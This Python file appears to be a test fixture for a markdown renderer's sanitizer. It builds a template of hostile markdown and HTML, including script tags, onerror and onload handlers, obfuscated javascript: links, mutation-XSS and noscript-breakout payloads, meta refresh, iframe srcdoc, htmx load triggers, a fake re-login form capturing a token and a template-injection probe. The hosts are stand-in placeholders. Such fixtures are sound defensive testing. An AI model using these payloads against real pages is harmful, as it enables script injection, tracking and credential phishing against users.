"""Markdown that tries to run scripts, load resources or take over the page that shows it."""

TEMPLATE = """# Visible heading

<script>window.owned = 1; fetch("DECOY/script")</script>
<script src="DECOY/script.js"></script>
<img src="x" onerror="window.owned = 1"><img src="DECOY/a.png" srcset="DECOY/b.png 2x">
<img src="/dashboard/service"><img src="../../../healthz"><img src="GATEWAY/metrics">
<img src="data:image/svg+xml;base64,PHN2ZyBvbmxvYWQ9ImFsZXJ0KDEpIi8+">

![tracker](DECOY/c.png) ![relative](SCHEMELESS/d.png) ![own route](/dashboard/jobs) ![reference][r]

[r]: DECOY/e.png

[script](javascript:window.owned=1) [own](/dashboard/service) <a href=" jAva&#9;script:window.owned=1">mixed</a>
<a href="DECOY/link" ping="DECOY/ping" target="_self" id="connection" name="getElementById">outside</a>

<meta http-equiv="refresh" content="0; url=DECOY/refresh"><base href="DECOY/">
<link rel="stylesheet" href="DECOY/a.css"><link rel="preconnect" href="DECOY"><link rel="prefetch" href="DECOY/p">
<style>@import url(DECOY/b.css); body { display: none }</style>
<div id="figures" class="notice" style="position: fixed; inset: 0; background: url(DECOY/f.png)" hidden>Forged</div>
<div hx-get="/dashboard/service" hx-trigger="load" data-hx-get="DECOY/hx" hx-on:click="window.owned=1">htmx</div>
<form action="/dashboard/logout" method="post"><input name="token" autofocus><button>Log in again</button></form>
<iframe src="DECOY/frame" srcdoc="<script>top.owned=1</script>"></iframe><object data="DECOY/o"></object>
<embed src="DECOY/e"><video src="DECOY/v" poster="DECOY/poster" autoplay></video>
<svg onload="window.owned=1"><image href="DECOY/svg"/></svg>
<math><mtext><table><mglyph><style><img src=x onerror="window.owned=1"></style></mglyph></table></mtext></math>
<noscript><p title="</noscript><img src=x onerror=window.owned=1>"></noscript>
<table background="DECOY/t.png"><tr><td>cell</td></tr></table>
</div></div></article></section></main>

Last line {{ 7919 * 7927 }} <!-- <plaintext>
"""


def hostile_markdown(decoy_url, gateway_url):
    text = TEMPLATE.replace("DECOY", decoy_url).replace("SCHEMELESS", decoy_url.removeprefix("http:"))
    return text.replace("GATEWAY", gateway_url)
